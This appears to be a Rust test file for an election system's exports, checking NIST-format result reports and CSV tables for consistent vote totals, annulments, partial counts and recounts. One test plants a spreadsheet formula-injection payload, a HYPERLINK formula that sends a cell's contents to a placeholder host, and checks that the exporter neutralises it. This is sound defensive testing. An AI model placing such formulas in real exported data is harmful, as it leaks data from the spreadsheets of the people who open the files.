//! Tests the exports that other programs read: NIST SP 1500-100 results and CSV tables.

use crate::prelude::*;
use tamga_client::report::{Stamp, nist_report, no_formula, result_tables, tables};
use tamga_client::verify::{ActSubject, ActView, ResultsView};
use tamga_words::Language;

pub(crate) fn stamp(world: &World) -> Stamp {
    let head = world.state.head();
    Stamp {
        election: world.scribe.election().to_string(),
        size: head.size.get(),
        sha256: head.roots.sha256.to_base64(),
        rehearsal: true,
    }
}

fn report(world: &World, results: &ResultsView) -> Value {
    nist_report(results, world.state.definition(), world.trust.election(), &stamp(world), world.state.time_ms())
}

/// Collects a report's ids and references.
fn names(value: &Value, ids: &mut Vec<String>, references: &mut Vec<String>) {
    match value {
        Value::Array(items) => items.iter().for_each(|item| names(item, ids, references)),
        Value::Object(fields) => {
            for (name, field) in fields {
                let strings = field.as_array().map_or_else(|| vec![field], |all| all.iter().collect());
                let strings = strings.into_iter().filter_map(Value::as_str).map(str::to_owned);
                match name.as_str() {
                    "@id" => ids.extend(strings),
                    "GpUnitId" | "ElectionScopeId" | "ElectionDistrictId" | "CandidateIds" | "ComposingGpUnitIds" => {
                        references.extend(strings);
                    }
                    _ => names(field, ids, references),
                }
            }
        }
        _ => {}
    }
}

#[test]
fn nist_export_references_resolve_and_its_figures_match_the_results() {
    let world = World::finished_1();
    let shown = results(&world.state);
    let report = report(&world, &shown);
    let mut ids = Vec::new();
    let mut references = Vec::new();
    names(&report, &mut ids, &mut references);
    let unique: BTreeSet<&String> = ids.iter().collect();
    assert_eq!(unique.len(), ids.len(), "ids are there once");
    assert!(!references.is_empty() && references.iter().all(|one| unique.contains(one)), "{references:?}");
    assert_eq!((&report["Status"], &report["IsTest"]), (&"certified".into(), &true.into()));
    let election = &report["Election"][0];
    let hand = &shown.tally.constituencies[0].hand.counts;
    let selections = election["Contest"][0]["ContestSelection"].as_array().unwrap();
    for (selection, due) in selections.iter().zip(hand) {
        let by_hand = selection["VoteCounts"].as_array().unwrap().iter().filter(|one| one.get("DeviceClass").is_none());
        let (total, parts): (Vec<&Value>, Vec<&Value>) = by_hand.partition(|one| one["Type"] == "total");
        let sum: u64 = parts.iter().map(|one| one["Count"].as_u64().unwrap()).sum();
        assert_eq!(
            (&total[0]["Count"], total.len(), sum),
            (&(*due).into(), 1, *due),
            "units and papers cast elsewhere add up"
        );
    }
    let ballots = &election["BallotCounts"][0];
    assert_eq!(ballots["GpUnitId"], "gp-constituency-1");
    assert_eq!(ballots["BallotsCast"], hand.iter().sum::<u64>());
}

fn act(effect: ActEffect) -> LegalAct {
    LegalAct {
        number: "12/3".to_owned(),
        date: "2025-12-05".to_owned(),
        issuer: Issuer::Central as u8,
        issuer_number: 0,
        effect,
        effective_ms: 0,
        final_act: 1,
        document: Digest([3; 32]),
    }
}

#[test]
fn votes_at_stations_of_an_annulled_constituency_are_void() {
    let mut world = World::finished_1();
    let act = world.scribe.write(Scope::Constituency(1), &[&key("cec/record")], &act(ActEffect::Annul)).unwrap();
    assert!(world.submit(act).is_accepted());
    let tables = tables(&results(&world.state), world.state.definition(), &stamp(&world)).unwrap();
    let units = tables.iter().find(|table| table.name == "units.csv").unwrap();
    let mut rows = csv::Reader::from_reader(units.csv.as_slice());
    let head = rows.headers().unwrap().clone();
    let place = |name: &str| head.iter().position(|column| column == name).unwrap();
    let constituency = place("constituency");
    let annulled = place("annulled");
    let mut void = 0;
    for row in rows.records().map(Result::unwrap) {
        assert_eq!(&row[annulled], if &row[constituency] == "1" { "1" } else { "0" }, "{row:?}");
        void += usize::from(&row[annulled] == "1");
    }
    assert!(void > 0);
}

#[test]
fn nist_units_still_add_up_to_the_total_after_a_station_is_annulled() {
    let mut world = World::finished_1();
    let act = world.scribe.write(Scope::Station(1), &[&key("cec/record")], &act(ActEffect::Annul)).unwrap();
    assert!(world.submit(act).is_accepted());
    let report = report(&world, &results(&world.state));
    for selection in report["Election"][0]["Contest"][0]["ContestSelection"].as_array().unwrap() {
        let by_hand = selection["VoteCounts"].as_array().unwrap().iter().filter(|one| one.get("DeviceClass").is_none());
        let (total, parts): (Vec<&Value>, Vec<&Value>) = by_hand.partition(|one| one["Type"] == "total");
        assert_eq!(total[0]["Count"], parts.iter().map(|one| one["Count"].as_u64().unwrap()).sum::<u64>());
    }
}

#[test]
fn no_cell_of_a_table_is_a_formula() {
    let world = World::finished_1();
    let mut shown = results(&world.state);
    let evil = "=HYPERLINK(\"http://example.com/?\"&A1)";
    shown.acts.push(ActView {
        leaf: 7,
        id: String::new(),
        recorded_ms: 1,
        number: evil.to_owned(),
        date: "2026-01-01".to_owned(),
        issuer: None,
        issuer_number: 0,
        effect: "extend",
        about: ActSubject::Place(Scope::Election),
        effective_ms: 0,
        final_act: false,
        in_force: false,
        document: " @SUM(1+1)".to_owned(),
    });
    let stamp = Stamp { sha256: "+/root=".to_owned(), ..stamp(&world) };
    let mut cells = 0;
    for table in tables(&shown, world.state.definition(), &stamp).unwrap() {
        for row in csv::Reader::from_reader(table.csv.as_slice()).records().map(Result::unwrap) {
            cells += row.len();
            assert!(
                !row.iter().any(|cell| cell.trim_start().starts_with(['=', '+', '-', '@'])),
                "{}: {row:?}",
                table.name
            );
            assert_eq!(&row[2], "'+/root=");
        }
        assert!(table.name != "acts.csv" || String::from_utf8(table.csv).unwrap().contains("'=HYPERLINK"));
    }
    assert!(cells > 100);
    for kept in ["-4", "+996", "Асанов", "", "7/2026", "a=b"] {
        assert_eq!(no_formula(kept), kept);
    }
}

/// Returns each row as a map from column name to value.
fn rows(table: &Table, form: Form) -> Vec<BTreeMap<String, String>> {
    let text = String::from_utf8(table.write(form).unwrap()).unwrap();
    let separator = if form == Form::Csv { b';' } else { b',' };
    let mut rows = csv::ReaderBuilder::new();
    let mut rows = rows.delimiter(separator).from_reader(text.trim_start_matches('\u{feff}').as_bytes());
    rows.deserialize().map(Result::unwrap).collect()
}

#[test]
fn units_sheet_adds_up_to_the_result_and_machine_readable_output_has_only_units() {
    let world = World::finished_1();
    let shown = results(&world.state);
    let made = result_tables(&shown, world.state.definition(), &stamp(&world), Language::En);
    let people = rows(&made[2].1, Form::Csv);
    assert!(people.iter().any(|row| row["Station name"] == "Remote votes" && row["Votes counted by hand"] != "0"));
    for result in &shown.tally.constituencies {
        let mut sums = vec![0; result.hand.counts.len()];
        for row in people.iter().filter(|row| row["Constituency"] == result.constituency.to_string()) {
            if let (Ok(position), Ok(votes)) =
                (row["Ballot position"].parse::<usize>(), row["Votes counted by hand"].parse::<u64>())
            {
                sums[position - 1] += votes;
            }
        }
        assert_eq!(sums, result.hand.counts);
    }
    assert!(rows(&made[2].1, Form::Plain).iter().all(|row| row["station"].parse::<u32>().is_ok()));
}

/// A journalist opens the table on election night, when one of two units has reported.
#[test]
fn partial_counts_are_not_exported_as_the_final_result() {
    let mut world = World::version_1().opened();
    world.vote();
    world.count_and_close();
    world.time_ms = EMBARGO_MS;
    let [chair, secretary] = World::members(1);
    let (body, _) = protocol(&world, 1, Basis::Hand);
    let signed = world.scribe.protocol(&[&chair, &secretary], unit(1), &form(), &body, None).unwrap();
    world.accept(signed);
    let made = result_tables(&results(&world.state), world.state.definition(), &stamp(&world), Language::En);
    let people = rows(&made[0].1, Form::Csv);
    let programs = rows(&made[0].1, Form::Plain);
    let counted = &people[0];
    let uncounted = &people[3];
    assert_eq!((&counted["Votes counted by hand"][..], &counted["Share of the valid votes"][..]), ("2", "66,67%"));
    assert_eq!((&counted["Units counted by hand"][..], &counted["Total units"][..]), ("1", "2"));
    for open in ["Elected", "Holds the seat", "In the second round"] {
        assert_eq!(counted[open], "", "{open}");
    }
    assert_eq!((&uncounted["Constituency"][..], &uncounted["Votes counted by hand"][..]), ("2", ""));
    // The machine-readable values are unchanged.
    assert_eq!((&programs[3]["hand"][..], &programs[0]["elected"][..], programs[0].len()), ("0", "0", 4 + 12));
}

#[test]
fn exports_name_no_winner_during_a_recount() {
    let mut world = World::finished_1();
    let output = |world: &World| {
        let shown = results(&world.state);
        let made = result_tables(&shown, world.state.definition(), &stamp(world), Language::En);
        let nist = report(world, &shown);
        let election = &nist["Election"][0];
        let status = &election["Contest"][0]["CountStatus"][0]["Status"];
        let [people, programs] = [Form::Csv, Form::Plain].map(|form| rows(&made[0].1, form));
        let people = people[0]["Elected"].clone();
        let programs = programs[0]["elected"].clone();
        (people, programs, election["Candidate"][0]["PostElectionStatus"].clone(), status.clone())
    };
    let due = |people: &str, candidate: &str, status: &str| {
        (people.to_owned(), "1".to_owned(), Value::from(candidate), Value::from(status))
    };
    assert_eq!(output(&world), due("yes", "winner", "completed"));
    let act = world.scribe.write(Scope::Station(1), &[&key("cec/record")], &act(ActEffect::Recount)).unwrap();
    assert!(world.submit(act).is_accepted());
    assert_eq!(output(&world), due("", "projected-winner", "in-process"));

    let folder = tempfile::tempdir().unwrap();
    world.save_copy(folder.path());
    let copy = folder.path().to_str().unwrap();
    let genesis = world.scribe.election().to_string();
    let asked = ["results", copy, "--genesis", &genesis, "--constituency", "1"];
    let printed = program().args(asked).run_blocking().out;
    assert!(printed.contains("No winner can be named while a recount is under way"), "{printed}");
    assert!(printed.contains("Awaiting a recount: 1/1") && !printed.contains("* "), "{printed}");
    assert!(printed.contains("shares are of the valid votes counted by hand, including against all: 6"), "{printed}");
}
